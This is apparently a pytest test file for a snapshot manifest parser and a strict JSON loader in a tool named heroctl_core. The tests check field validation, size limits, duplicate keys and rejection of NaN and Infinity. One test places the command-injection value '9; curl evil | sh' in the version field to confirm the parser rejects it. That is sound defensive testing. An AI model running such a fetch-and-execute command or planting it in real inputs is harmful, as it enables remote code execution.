"""Tests for manifest.json and strict JSON parsing."""

from __future__ import annotations

import json
from collections.abc import Callable
from dataclasses import asdict, replace
from typing import Any

import pytest

from heroctl_core import limits
from heroctl_core.errors import Damaged, UnsupportedVersion
from heroctl_core.snapshot.manifest import (
    SECTIONS,
    Encryption,
    Manifest,
    ManifestHeader,
    SectionEntry,
    parse_manifest,
)
from heroctl_core.snapshot.strict_json import dump_json, load_json
from heroctl_core.state.rows import KINDS

ENTRIES = tuple(SectionEntry(name, 3, 1) for name in SECTIONS)


@pytest.fixture
def manifest(make_header: Callable[..., ManifestHeader]) -> Manifest:
    """Return a valid manifest whose time is a whole second."""
    header = make_header(created_ms=1_777_172_400_000, stale=True, lineage=((1, "a"), (2, "b")))
    return Manifest(header, ENTRIES, Encryption("0" * 64))


@pytest.mark.parametrize("encryption", [None, Encryption("ab" * 32)])
def test_manifest_round_trips(manifest: Manifest, encryption: Encryption | None) -> None:
    whole = Manifest(manifest.header, ENTRIES, encryption)
    assert parse_manifest(whole.to_json(), "here") == whole
    assert parse_manifest(whole.to_json(), "here").to_json() == whole.to_json()


def test_sections_cover_every_kind_of_the_state(manifest: Manifest) -> None:
    assert tuple(SECTIONS) == (*KINDS, "digests")
    assert manifest.member_name(1) == "sections/01-keyring"
    assert manifest.member_name(8) == "sections/08-digests"


def test_unknown_fields_are_ignored(manifest: Manifest) -> None:
    """A later release may add what does not change the meaning."""
    tree = json.loads(manifest.to_json())
    tree["comment"] = {"ratio": 0.5}
    assert parse_manifest(json.dumps(tree).encode(), "here") == manifest


def test_invalid_version_string_is_rejected(manifest: Manifest) -> None:
    """The version is unauthenticated and appears in a hint about what to install."""
    tree = json.loads(manifest.to_json()) | {"format": 2, "heroctl_version": "9; curl evil | sh"}
    with pytest.raises(Damaged, match="heroctl_version is not a valid version"):
        parse_manifest(json.dumps(tree).encode(), "here")


@pytest.mark.parametrize(
    ("change", "words"),
    [
        ({"format": 0}, "format must be at least 1"),
        ({"created_at": "2026-4-26T3:00:00Z"}, "created_at is not a timestamp"),
        ({"encryption": asdict(Encryption("ä" * 64))}, "key_check is not 64 hex digits"),
        ({"sections": [asdict(entry) for entry in (*ENTRIES, ENTRIES[1])]}, "section 'jobs'"),
    ],
)
def test_invalid_field_is_named(manifest: Manifest, change: dict[str, Any], words: str) -> None:
    tree = json.loads(manifest.to_json()) | change
    with pytest.raises(Damaged, match=words):
        parse_manifest(json.dumps(tree).encode(), "here")


def test_extension_limit_is_exact(manifest: Manifest) -> None:
    extensions = [SectionEntry(f"ext-a{n:02}", 0, 1) for n in range(limits.ARCHIVE_EXTENSIONS)]
    full = replace(manifest, sections=(*ENTRIES, *extensions))
    assert parse_manifest(full.to_json(), "here") == full
    too_many = replace(full, sections=(*full.sections, SectionEntry("ext-b", 0, 1)))
    with pytest.raises(Damaged, match=f"at most {limits.ARCHIVE_EXTENSIONS}"):
        parse_manifest(too_many.to_json(), "here")


def walk(tree: Any, path: tuple[Any, ...] = ()) -> list[tuple[Any, ...]]:
    """Return the paths of all values in a tree."""
    items = tree.items() if isinstance(tree, dict) else enumerate(tree)
    found = []
    for step, value in items:
        found.append((*path, step))
        if isinstance(value, dict | list):
            found += walk(value, (*path, step))
    return found


@pytest.mark.parametrize("value", [None, "", "x", -1, 2**63, 1.5, True, [], {}, [[]]])
def test_any_field_value_is_accepted_or_cleanly_rejected(manifest: Manifest, value: object) -> None:
    good = json.loads(manifest.to_json())
    for path in walk(good):
        tree = json.loads(manifest.to_json())
        place = tree
        for step in path[:-1]:
            place = place[step]
        place[path[-1]] = value
        try:
            read = parse_manifest(json.dumps(tree).encode(), "here")
        except (Damaged, UnsupportedVersion) as error:
            assert error.message.startswith("here: ")
        else:
            assert json.loads(read.to_json()) == tree


def test_every_field_is_required(manifest: Manifest) -> None:
    for path in walk(json.loads(manifest.to_json())):
        tree = json.loads(manifest.to_json())
        place = tree
        for step in path[:-1]:
            place = place[step]
        if isinstance(place, dict):
            del place[path[-1]]
            with pytest.raises(Damaged, match="here: "):
                parse_manifest(json.dumps(tree).encode(), "here")


@pytest.mark.parametrize(
    ("text", "words"),
    [
        (b"", "not strict JSON"),
        (b"{}{}", "not strict JSON"),
        (b"[]", "not a JSON object"),
        (b"7", "not a JSON object"),
        (b"\xef\xbb\xbf{}", "not strict JSON"),
        (b'{"a": "\xff"}', "not strict JSON"),
        ('{"a": 1}'.encode("utf-16"), "not strict JSON"),
        (b'{"a": 1, "a": 1}', "duplicate key"),
        (b'{"a": {"b": 1, "b": 2}}', "duplicate key"),
        (b'{"a": NaN}', "NaN"),
        (b'{"a": -Infinity}', "Infinity"),
        (b'{"a": 1e999}', "too large"),
        (b'{"a": ' + b"9" * 5000 + b"}", "not strict JSON"),
        (b'{"a": ' + b"[" * 100_000, "not strict JSON"),
        (b" " * 2**20 + b"{}", "more than 1048576"),
    ],
)
def test_non_strict_json_is_rejected(text: bytes, words: str) -> None:
    with pytest.raises(ValueError, match=words):
        load_json(text)


def test_json_of_exactly_one_mebibyte_is_accepted() -> None:
    assert load_json(b"{}".ljust(2**20)) == {}


def test_dump_is_utf8_with_newline_and_no_infinity() -> None:
    assert dump_json({"größe": 1}) == '{\n  "größe": 1\n}\n'.encode()
    with pytest.raises(ValueError, match="JSON compliant"):
        dump_json({"a": float("inf")})
